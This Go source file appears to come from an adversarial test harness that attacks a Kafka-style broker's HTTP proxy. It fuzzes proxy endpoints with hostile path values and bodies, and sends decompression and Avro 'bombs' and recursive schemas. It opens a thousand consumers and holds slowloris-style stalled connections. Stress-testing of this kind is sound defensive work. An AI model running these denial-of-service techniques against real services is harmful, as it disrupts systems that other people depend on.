package main

import (
	"context"
	"encoding/base64"
	"encoding/binary"
	"encoding/json"
	"fmt"
	"io"
	"math/rand/v2"
	"net"
	"net/http"
	"net/url"
	"strings"
	"time"

	"github.com/twmb/franz-go/pkg/kgo"

	"tidewater/internal/loop"
)

// proxyTopic is the attacker's topic for the HTTP proxy.
const proxyTopic = theirs + "plain"

var proxyFormats = []string{"binary", "json", "avro", "jsonschema", "protobuf"}

func (a *addresses) proxyRequestAs(ctx context.Context, user, method, path, format, body string) (*http.Request, error) {
	req, err := http.NewRequestWithContext(ctx, method, "http://"+a.Proxy+path, strings.NewReader(body))
	if err == nil {
		req.SetBasicAuth(user, password(user))
		req.Header.Set("Content-Type", "application/vnd.kafka."+format+".v2+json")
		req.Header.Set("Accept", "application/vnd.kafka."+format+".v2+json")
	}
	return req, err
}

// proxy sends one request, and decodes the answer into out unless that is nil.
func (a *attack) proxy(ctx context.Context, method, path, format, body string, out any) {
	req, err := a.proxyRequestAs(ctx, attacker, method, path, format, body)
	if err != nil {
		return
	}
	resp, err := client.Do(req)
	if err != nil {
		_ = loop.Sleep(ctx, 10*time.Millisecond)
		return
	}
	defer resp.Body.Close()
	if out != nil {
		_ = json.NewDecoder(resp.Body).Decode(out) // after a refusal, out stays empty
	}
	_, _ = io.Copy(io.Discard, resp.Body) // the broker may close any connection
	if resp.StatusCode/100 == 2 {
		a.proxied.Add(1)
	} else if resp.StatusCode == http.StatusTooManyRequests {
		a.limited.Add(1)
	}
}

// proxyRequest sends hostile names and bodies to the operations of the proxy's OpenAPI document.
func (a *attack) proxyRequest(ctx context.Context, r *rand.Rand) {
	var document struct{ Paths map[string]map[string]any }
	a.proxy(ctx, http.MethodGet, "/openapi.json", "json", "", &document)
	cluster := a.proxyCluster(ctx)
	for path, methods := range document.Paths { // in any order
		for method := range methods {
			filled := braces.ReplaceAllStringFunc(strings.Replace(path, "{cluster}", cluster, 1), func(string) string {
				return url.PathEscape([]string{proxyTopic, proxyTopic, "0", "1", strings.Repeat("x", r.IntN(5000)), "\x00", ".."}[r.IntN(7)])
			})
			if method != "parameters" {
				a.proxy(ctx, strings.ToUpper(method), filled, proxyFormats[r.IntN(len(proxyFormats))], hostileJSON(r), nil)
			}
		}
	}
}

func (a *attack) proxyCluster(ctx context.Context) string {
	var clusters struct {
		Data []struct {
			ID string `json:"cluster_id"`
		}
	}
	if a.proxy(ctx, http.MethodGet, "/v3/clusters", "json", "", &clusters); len(clusters.Data) == 0 {
		return "unknown"
	}
	return clusters.Data[0].ID
}

// proxyRecords writes and reads records that cost far more than their size.
func (a *attack) proxyRecords(ctx context.Context, r *rand.Rand) {
	many := func(item string, n int) string { return strings.Repeat(item+",", n) + item }
	format, schema, value := "json", "", "0"
	switch r.IntN(6) {
	case 0:
		a.proxy(ctx, http.MethodPost, "/topics/"+proxyTopic, format, `{"records":[`+many("{}", 1<<r.IntN(23))+`]}`, nil)
	case 1:
		a.proxy(ctx, http.MethodPost, "/v3/clusters/"+a.proxyCluster(ctx)+"/topics/"+proxyTopic+"/records", format, strings.Repeat("{}", 1<<r.IntN(16)), nil)
	case 2:
		format, schema, value = "jsonschema", growingJSONSchema(r), strings.Repeat(`{"x":`, 50)+`"`+strings.Repeat("a", 1000)+`"`+strings.Repeat("}", 50)
	case 3:
		format, schema, value = "protobuf", `syntax = "proto3"; message M { repeated M m = 1; }`, `{"m":[`+many("{}", 1<<r.IntN(19))+`]}`
	case 4:
		format, schema, value = "avro", growingAvro(r), "{}"
	case 5:
		a.proxyBombs(ctx, r)
		return
	}
	a.proxy(ctx, http.MethodPost, "/topics/"+proxyTopic, format, fmt.Sprintf(`{"value_schema":%q,"records":[{"value":%s}]}`, schema, value), nil)
}

// proxyBombs stores small records that become huge, and reads them several times at once: zeros
// that are compressed, and an Avro array of nulls.
func (a *attack) proxyBombs(ctx context.Context, r *rand.Rand) {
	var registered struct {
		ID uint32 `json:"value_schema_id"`
	}
	a.proxy(ctx, http.MethodPost, "/topics/"+theirs+"zstd", "avro",
		`{"value_schema":"{\"type\":\"array\",\"items\":\"null\"}","records":[{"value":[]}]}`, &registered)
	k, err := a.client(attacker, kgo.ProducerBatchCompression(kgo.ZstdCompression()), kgo.ProducerBatchMaxBytes(64<<20))
	if err != nil {
		return
	}
	defer k.Close()
	ctx, cancel := context.WithTimeout(ctx, 10*time.Second)
	defer cancel()
	format, value := "binary", make([]byte, 1<<(20+r.IntN(6)))
	if r.IntN(2) == 0 {
		format, value = "avro", binary.AppendVarint(binary.BigEndian.AppendUint32([]byte{0}, registered.ID), 1<<60)
	}
	stored, err := k.ProduceSync(ctx, &kgo.Record{Topic: proxyTopic, Value: value}).First()
	if err != nil {
		return
	}
	a.stall(ctx, r, 30, func() (string, string) {
		return fmt.Sprintf("GET /topics/%s/partitions/%d/records?offset=%d", proxyTopic, stored.Partition, stored.Offset),
			"Accept: application/vnd.kafka." + format + ".v2+json\r\n\r\n"
	})
}

// proxyConsumers creates a thousand consumer instances, and lets a hundred of them wait for
// records.
func (a *attack) proxyConsumers(ctx context.Context, r *rand.Rand) {
	path := func(n int) string { return fmt.Sprintf("/consumers/%shttp%d/instances/c%d", theirs, n%10, n) }
	for n := 0; n < 1000 && ctx.Err() == nil; n++ {
		var created struct {
			ID string `json:"instance_id"`
		}
		a.proxy(ctx, http.MethodPost, fmt.Sprintf("/consumers/%shttp%d", theirs, n%10), "json", fmt.Sprintf(`{"name":"c%d"}`, n), &created)
		if created.ID != "" {
			a.proxy(ctx, http.MethodPost, path(n)+"/subscription", "json", `{"topic_pattern":".*"}`, nil)
		}
	}
	a.stall(ctx, r, 100, func() (string, string) { return "GET " + path(r.IntN(100)) + "/records?timeout=60000", "\r\n" })
}

// proxyStalls announces large bodies, and sends only their beginning.
func (a *attack) proxyStalls(ctx context.Context, r *rand.Rand) {
	stream := "POST /v3/clusters/" + a.proxyCluster(ctx) + "/topics/" + proxyTopic + "/records"
	a.stall(ctx, r, 50, func() (string, string) {
		return []string{"POST /topics/" + proxyTopic, stream}[r.IntN(2)],
			fmt.Sprintf("Content-Type: application/vnd.kafka.json.v2+json\r\nContent-Length: %d\r\n\r\n", 1<<(19+r.IntN(15))) +
				`{"records":"` + strings.Repeat("x", r.IntN(400_000))
	})
}

// stall sends requests on n connections, and reads no answer. request returns method and path, and
// what follows the login.
func (a *attack) stall(ctx context.Context, r *rand.Rand, n int, request func() (line, rest string)) {
	var held []net.Conn
	login := base64.StdEncoding.EncodeToString([]byte(attacker + ":" + password(attacker)))
	for range n {
		nc, err := machine(r).DialContext(ctx, "tcp", a.Proxy)
		if err != nil {
			continue
		}
		held = append(held, nc)
		line, rest := request()
		_ = nc.SetWriteDeadline(time.Now().Add(50 * time.Millisecond))
		_, _ = fmt.Fprintf(nc, "%s HTTP/1.1\r\nHost: localhost\r\nAuthorization: Basic %s\r\n%s", line, login, rest) // the broker may have closed it
	}
	_ = loop.Sleep(ctx, 3*time.Second)
	for _, nc := range held {
		nc.Close()
	}
	_ = loop.Sleep(ctx, 3*time.Second) // the stalled requests have held up the attacker's other ones
}
